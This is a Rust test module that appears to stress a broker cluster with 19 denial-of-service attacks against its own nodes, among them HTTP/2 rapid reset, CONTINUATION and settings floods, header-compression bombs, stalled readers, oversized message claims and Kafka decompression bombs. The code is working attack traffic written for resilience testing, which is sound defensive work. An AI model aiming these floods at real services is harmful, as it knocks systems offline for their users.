//! The attacks. Each runs until a deadline, connects from the attackers' own address, and never waits for an answer.
//!
//! All bytes are prepared in advance, because in this test the attackers share the CPUs with the nodes.

use super::before_calls::{handshakes, slow_pages};
use super::frames::{self as f, connect, greeted, linger, repeat};
use super::kafka_attacks as kafka;
use prost::Message;
use protocol::rpc::pb::data::v1::{FetchPartition, FetchRequest};
use std::net::{IpAddr, SocketAddr};
use std::sync::Arc;
use std::time::Duration;
use tokio::io::AsyncWriteExt;
use tokio::task::JoinSet;
use tokio::time::{Instant, interval, timeout_at};
use transport::limits::{FRAME_BYTES_MAX, HUGE_MESSAGE_BYTES, PRODUCE_MESSAGE_BYTES_MAX};

/// gRPC methods that attackers call.
const PRODUCE: &str = "/seawall.data.v1.Data/Produce";
const FETCH: &str = "/seawall.data.v1.Data/Fetch";

/// The default HTTP/2 window, which allows only small answers.
const DEFAULT_WINDOW: u32 = 65_535;

/// Streams of a stalled reader on each connection.
const STREAMS: u32 = 4;

/// Connections of an attack that floods a node with frames.
pub(super) const FLOODERS: u32 = 8;

/// One attack.
#[derive(Debug, Clone, Copy, PartialEq, Eq)]
pub enum Attack {
    /// Opens many more connections than a node has file descriptors, to every port.
    ConnectionFlood,
    /// Opens connections and sends only part of the HTTP/2 preface.
    HalfOpen,
    /// Sends random bytes and incomplete frames to every port.
    Garbage,
    /// Opens streams and resets them at once.
    RapidReset,
    /// Sends empty frames on open streams without end.
    EmptyData,
    /// Sends headers without end.
    Continuation,
    /// Sends settings and pings without end, and reads no answers.
    SettingsAndPings,
    /// Sends headers that are small on the wire and large in memory.
    HeaderBomb,
    /// Asks for as many records as possible and reads none.
    StalledReaders,
    /// Announces the largest messages and sends nothing of them.
    Announced,
    /// Sends messages without their last bytes, of the largest size whose memory a node accounts for as the bytes
    /// arrive.
    HalfMessages,
    /// Sends messages that claim to be 4 GiB long, and fetch requests that name thousands of partitions.
    Oversize,
    /// Sends HTTP requests for metrics slowly, with endless headers, or without reading the responses.
    SlowPages,
    /// Begins TLS handshakes and leaves.
    Handshakes,
    /// As a Kafka client, sends nothing or half a request, and waits.
    KafkaHalfOpen,
    /// As a Kafka client, sends the largest requests without their last byte.
    KafkaHalfRequests,
    /// As a Kafka client, sends fetch and produce requests without end and reads no answer.
    KafkaStalledReaders,
    /// Sends bytes that are not a Kafka request, or requests that make no sense.
    KafkaGarbage,
    /// As a Kafka client, writes small batches that decompress to gigabytes.
    KafkaBombs,
}

/// All attacks by name.
pub const ATTACKS: [(&str, Attack); 19] = [
    ("connection-flood", Attack::ConnectionFlood),
    ("half-open", Attack::HalfOpen),
    ("garbage", Attack::Garbage),
    ("rapid-reset", Attack::RapidReset),
    ("empty-data", Attack::EmptyData),
    ("continuation", Attack::Continuation),
    ("settings-and-pings", Attack::SettingsAndPings),
    ("header-bomb", Attack::HeaderBomb),
    ("stalled-readers", Attack::StalledReaders),
    ("announced", Attack::Announced),
    ("half-messages", Attack::HalfMessages),
    ("oversize", Attack::Oversize),
    ("slow-pages", Attack::SlowPages),
    ("handshakes", Attack::Handshakes),
    ("kafka-half-open", Attack::KafkaHalfOpen),
    ("kafka-half-requests", Attack::KafkaHalfRequests),
    ("kafka-stalled-readers", Attack::KafkaStalledReaders),
    ("kafka-garbage", Attack::KafkaGarbage),
    ("kafka-bombs", Attack::KafkaBombs),
];

/// What to attack, and how much.
#[derive(Debug, Clone)]
pub struct Target {
    /// Every gRPC port of the cluster.
    pub rpc: Vec<SocketAddr>,
    /// Every HTTP port.
    pub pages: Vec<SocketAddr>,
    /// The client address of the broker that leads partition 0 of `topic`.
    pub leader: SocketAddr,
    /// The id of a topic whose partition 0 holds more data than fits into one fetch response.
    pub topic: bytes::Bytes,
    /// Number of connections of a flood.
    pub connections: u32,
    /// Number of stalled readers, and of announced and incomplete messages.
    pub streams: u32,
    /// The attackers' address.
    pub from: IpAddr,
    /// When the attack ends.
    pub until: Instant,
}

impl Attack {
    /// Whether the attack makes sense with or without TLS.
    #[must_use]
    pub fn is_for(self, tls: bool) -> bool {
        match self {
            Self::ConnectionFlood | Self::HalfOpen | Self::Garbage => true,
            Self::Handshakes => tls,
            _ => !tls,
        }
    }

    /// Whether the attack uses Kafka's protocol. If so, the victim uses that protocol too.
    #[must_use]
    pub fn is_over_kafka(self) -> bool {
        matches!(
            self,
            Self::KafkaHalfOpen
                | Self::KafkaHalfRequests
                | Self::KafkaStalledReaders
                | Self::KafkaGarbage
                | Self::KafkaBombs
        )
    }

    /// Attacks until the time is over. Returns what was done.
    pub async fn run(self, target: &Target) -> String {
        let ports: Vec<SocketAddr> = target.rpc.iter().chain(&target.pages).copied().collect();
        let flood = |bytes: Vec<u8>, opening: Vec<u8>| flood(target, opening, bytes);
        match self {
            Self::ConnectionFlood => silent(&ports, target, &[]).await,
            Self::HalfOpen => silent(&ports, target, &f::PREFACE[..10]).await,
            Self::Garbage => send_pieces((0..PIECES).map(piece).collect(), &ports, target).await,
            Self::RapidReset => resets(target).await,
            Self::EmptyData => {
                let opening = f::frame(f::HEADERS, f::END_HEADERS, 1, &f::call(PRODUCE));
                flood(f::frame(f::DATA, 0, 1, &[]).repeat(1_000), opening).await
            }
            Self::Continuation => {
                let mut block = Vec::new();
                f::header("x", &[b'y'; 1_000], false, &mut block);
                flood(f::frame(f::CONTINUATION, 0, 1, &block), f::frame(f::HEADERS, 0, 1, &f::call(PRODUCE))).await
            }
            Self::SettingsAndPings => {
                let both = [f::settings(DEFAULT_WINDOW), f::frame(f::PING, 0, 0, &[7; 8])].concat();
                flood(both.repeat(500), Vec::new()).await
            }
            Self::HeaderBomb => bombs(target).await,
            Self::StalledReaders => stalled(target).await,
            Self::Announced => unfinished(target, PRODUCE_MESSAGE_BYTES_MAX, 0).await,
            Self::HalfMessages => unfinished(target, HUGE_MESSAGE_BYTES, HUGE_MESSAGE_BYTES - 1).await,
            Self::Oversize => oversize(target).await,
            Self::SlowPages => slow_pages(target).await,
            Self::Handshakes => handshakes(target).await,
            Self::KafkaHalfOpen => kafka::half_open(target).await,
            Self::KafkaHalfRequests => kafka::half_requests(target).await,
            Self::KafkaStalledReaders => kafka::stalled_readers(target).await,
            Self::KafkaGarbage => kafka::garbage(target).await,
            Self::KafkaBombs => kafka::bombs(target).await,
        }
    }
}

/// Opens connections to all ports that send `greeting` and nothing more.
async fn silent(ports: &[SocketAddr], target: &Target, greeting: &[u8]) -> String {
    let mut open = Vec::new();
    let mut refused = 0;
    for number in 0..target.connections as usize {
        let Ok(mut stream) = connect(ports[number % ports.len()], target.from).await else {
            refused += 1;
            continue;
        };
        // The node may already have closed the connection. That is fine: the nodes count their open connections
        // themselves.
        let _ = stream.write_all(greeting).await;
        open.push(stream);
    }
    let _ = timeout_at(target.until, std::future::pending::<()>()).await;
    format!("{} connections made, {refused} not", open.len())
}

/// Random bytes that are the same each time.
pub(super) fn noise(seed: u64, length: usize) -> Vec<u8> {
    let mut state = seed | 1;
    let mut next = || {
        state ^= state << 13;
        state ^= state >> 7;
        state ^= state << 17;
        state.to_le_bytes()[3]
    };
    (0..length).map(|_| next()).collect()
}

/// Number of different pieces of garbage. It is not a multiple of the number of ports, so each port gets every kind.
const PIECES: u64 = 601;

/// Connections that send garbage at the same time.
const GARBAGE_SENDERS: usize = 4;

/// Pause after each connection, like a round trip in a real network. Without it the kernel would be busy opening and closing
/// connections.
const ROUND_TRIP: Duration = Duration::from_millis(1);

fn piece(number: u64) -> Vec<u8> {
    match number % 6 {
        0 => noise(number, 4_096),
        1 => [f::PREFACE, &noise(number, 4_096)].concat(),
        // An incomplete frame, and one that is larger than allowed.
        2 => [f::PREFACE, &f::settings(1), &f::frame(f::DATA, 0, 1, &[1; 64])[..20]].concat(),
        3 => [f::PREFACE, &[0xff, 0xff, 0xff, 0, 0, 0, 0, 0, 1]].concat(),
        // A valid call with a random message.
        4 => {
            let call = f::frame(f::HEADERS, f::END_HEADERS, 1, &f::call(FETCH));
            let noise = f::frame(f::DATA, f::END_STREAM, 1, &f::message(&noise(number, 300)));
            [f::PREFACE, &f::settings(DEFAULT_WINDOW), &call, &noise].concat()
        }
        _ => b"GET /metrics HTTP/1.1\r\nhost: x\r\ncontent-length: 99999999999\r\n\r\n".to_vec(),
    }
}

/// Opens connections that send one piece and leave.
pub(super) async fn send_pieces(pieces: Vec<Vec<u8>>, ports: &[SocketAddr], target: &Target) -> String {
    let pieces = Arc::new(pieces);
    let mut tasks = JoinSet::new();
    for first in 0..GARBAGE_SENDERS {
        let (pieces, ports, from, until) = (Arc::clone(&pieces), ports.to_vec(), target.from, target.until);
        tasks.spawn(async move {
            let (mut sent, mut pause) = (0, interval(ROUND_TRIP));
            for (bytes, port) in pieces.iter().cycle().skip(first).zip(ports.iter().cycle()) {
                if Instant::now() >= until {
                    break;
                }
                if let Ok(mut stream) = connect(*port, from).await {
                    let _ = stream.write_all(bytes).await;
                    sent += 1;
                    pause.reset();
                    pause.tick().await;
                }
            }
            (sent, 0)
        });
    }
    let (sent, _) = sums(tasks).await;
    format!("{sent} connections with garbage")
}

/// Opens connections that send `opening` and then the same bytes without end. Closed ones are opened again.
async fn flood(target: &Target, opening: Vec<u8>, bytes: Vec<u8>) -> String {
    let (to, from, until) = (target.leader, target.from, target.until);
    let mut tasks = JoinSet::new();
    for _ in 0..FLOODERS {
        let (opening, bytes) = (opening.clone(), bytes.clone());
        tasks.spawn(async move {
            let (mut opened, mut written) = (0_u64, 0);
            while Instant::now() < until {
                let Ok((_reading, mut writing)) = greeted(to, from, DEFAULT_WINDOW).await else { continue };
                opened += 1;
                if writing.write_all(&opening).await.is_ok() {
                    written += repeat(&mut writing, &bytes, until).await;
                }
            }
            (opened, written)
        });
    }
    let (opened, written) = sums(tasks).await;
    format!("{written} writes of {} bytes over {opened} connections", bytes.len())
}

pub(super) async fn sums(mut tasks: JoinSet<(u64, u64)>) -> (u64, u64) {
    let mut all = (0, 0);
    while let Some(done) = tasks.join_next().await {
        let (opened, written) = done.unwrap_or_default();
        all = (all.0 + opened, all.1 + written);
    }
    all
}

/// How many streams are opened and reset in one write.
const RESETS_AT_ONCE: u32 = 100;

/// How many streams a connection opens and resets, unless the node closes it before.
const RESETS_MAX: u32 = 50_000;

fn opened_and_reset(number: u32) -> Vec<u8> {
    let stream = number * 2 + 1;
    let open = f::frame(f::HEADERS, f::END_HEADERS, stream, &f::call(FETCH));
    [open, f::frame(f::RST_STREAM, 0, stream, &8_u32.to_be_bytes())].concat()
}

async fn resets(target: &Target) -> String {
    let (to, from, until) = (target.leader, target.from, target.until);
    let writes = (0..RESETS_MAX).step_by(RESETS_AT_ONCE as usize);
    let writes: Vec<Vec<u8>> =
        writes.map(|first| (first..first + RESETS_AT_ONCE).flat_map(opened_and_reset).collect()).collect();
    let writes = Arc::new(writes);
    let mut tasks = JoinSet::new();
    for _ in 0..FLOODERS {
        let writes = Arc::clone(&writes);
        tasks.spawn(async move {
            let (mut opened, mut streams) = (0, 0);
            while Instant::now() < until {
                let Ok((_reading, mut writing)) = greeted(to, from, DEFAULT_WINDOW).await else { continue };
                opened += 1;
                for bytes in writes.iter() {
                    if !matches!(timeout_at(until, writing.write_all(bytes)).await, Ok(Ok(()))) {
                        break;
                    }
                    streams += u64::from(RESETS_AT_ONCE);
                }
            }
            (opened, streams)
        });
    }
    let (opened, streams) = sums(tasks).await;
    format!("{streams} streams opened and reset over {opened} connections")
}

/// Sends a header of 4 KiB once and refers to it 8,000 times: 12 KiB that stand for 32 MiB.
async fn bombs(target: &Target) -> String {
    let mut block = f::call(FETCH);
    f::header("bomb", &[b'b'; 4_000], true, &mut block);
    for _ in 0..8_000 {
        f::integer(62, 0x7f, 0x80, &mut block);
    }
    let opening = f::frame(f::HEADERS, f::END_HEADERS | f::END_STREAM, 1, &block);
    let mut sent = 0_u64;
    while Instant::now() < target.until {
        let Ok((reading, mut writing)) = greeted(target.leader, target.from, DEFAULT_WINDOW).await else { continue };
        if writing.write_all(&opening).await.is_ok() {
            sent += 1;
        }
        let soon = Instant::now() + Duration::from_millis(100);
        let _ = timeout_at(soon, linger(reading, writing)).await;
    }
    format!("{sent} header lists of 32 MiB in {} bytes", block.len())
}

fn fetch_of(topic: &bytes::Bytes, times: usize) -> Vec<u8> {
    let most = u32::MAX;
    let part = FetchPartition {
        topic_id: topic.clone(),
        partition: 0,
        offset: 0,
        max_bytes: most,
        leader_epoch: -1,
        last_fetched_epoch: -1,
    };
    let request = FetchRequest {
        max_wait_ms: 0,
        min_bytes: 1,
        max_bytes: most,
        partitions: vec![part; times],
        ..Default::default()
    };
    f::message(&request.encode_to_vec())
}

/// Waits for the tasks until the time is over. Returns how many still had a connection.
pub(super) async fn hold(mut tasks: JoinSet<()>, until: Instant) -> usize {
    let _ = timeout_at(until, async { while tasks.join_next().await.is_some() {} }).await;
    tasks.len()
}

async fn stalled(target: &Target) -> String {
    let mut tasks = JoinSet::new();
    let asked = fetch_of(&target.topic, 1);
    for number in 0..target.streams / STREAMS {
        // Half of the readers accept no data at all, and the others only the first bytes.
        let window = if number % 2 == 0 { 0 } else { DEFAULT_WINDOW };
        let Ok((reading, mut writing)) = greeted(target.leader, target.from, window).await else { continue };
        let mut bytes = Vec::new();
        for stream in 0..STREAMS {
            let id = stream * 2 + 1;
            bytes.extend(f::frame(f::HEADERS, f::END_HEADERS, id, &f::call(FETCH)));
            bytes.extend(f::frame(f::DATA, f::END_STREAM, id, &asked));
        }
        let _ = writing.write_all(&bytes).await;
        tasks.spawn(async move {
            linger(reading, writing).await;
        });
    }
    let (begun, asked) = (tasks.len(), target.streams);
    let left = hold(tasks, target.until).await;
    format!("{asked} readers on {begun} connections, {left} of which were open at the end")
}

/// Announces a message of this length on many streams, and sends `sent` bytes of each.
async fn unfinished(target: &Target, length: usize, sent: usize) -> String {
    let mut tasks = JoinSet::new();
    let announced = f::announce(u32::try_from(length).unwrap_or(u32::MAX));
    let per_connection = if sent == 0 { STREAMS } else { 1 };
    for _ in 0..target.streams / per_connection {
        let Ok((reading, mut writing)) = greeted(target.leader, target.from, DEFAULT_WINDOW).await else { continue };
        let mut bytes = Vec::new();
        for stream in 0..per_connection {
            bytes.extend(f::frame(f::HEADERS, f::END_HEADERS, stream * 2 + 1, &f::call(PRODUCE)));
            bytes.extend(f::frame(f::DATA, 0, stream * 2 + 1, &announced));
        }
        tasks.spawn(async move {
            if writing.write_all(&bytes).await.is_err() {
                return;
            }
            let piece = f::frame(f::DATA, 0, 1, &vec![7; FRAME_BYTES_MAX as usize / 2]);
            let writer = async {
                for _ in 0..sent / (FRAME_BYTES_MAX as usize / 2) {
                    if writing.write_all(&piece).await.is_err() {
                        break;
                    }
                }
                writing
            };
            // The writer ignores flow control, because the window of a stream is about as large as a message.
            let writing = writer.await;
            linger(reading, writing).await;
        });
    }
    let begun = tasks.len();
    let left = hold(tasks, target.until).await;
    format!("{begun} connections, {sent} bytes of each message sent, {left} open at the end")
}

async fn oversize(target: &Target) -> String {
    let lie = f::announce(u32::MAX);
    let many = fetch_of(&target.topic, 11_000);
    let mut sent = 0_u64;
    while Instant::now() < target.until {
        for body in [&lie, &many] {
            let Ok((reading, mut writing)) = greeted(target.leader, target.from, DEFAULT_WINDOW).await else {
                continue;
            };
            let mut bytes = f::frame(f::HEADERS, f::END_HEADERS, 1, &f::call(FETCH));
            for piece in body.chunks(FRAME_BYTES_MAX as usize / 2) {
                bytes.extend(f::frame(f::DATA, 0, 1, piece));
            }
            if writing.write_all(&bytes).await.is_ok() {
                sent += 1;
            }
            let soon = Instant::now() + std::time::Duration::from_millis(100);
            let _ = timeout_at(soon, linger(reading, writing)).await;
        }
    }
    format!("{sent} requests that are too large or name very many partitions")
}
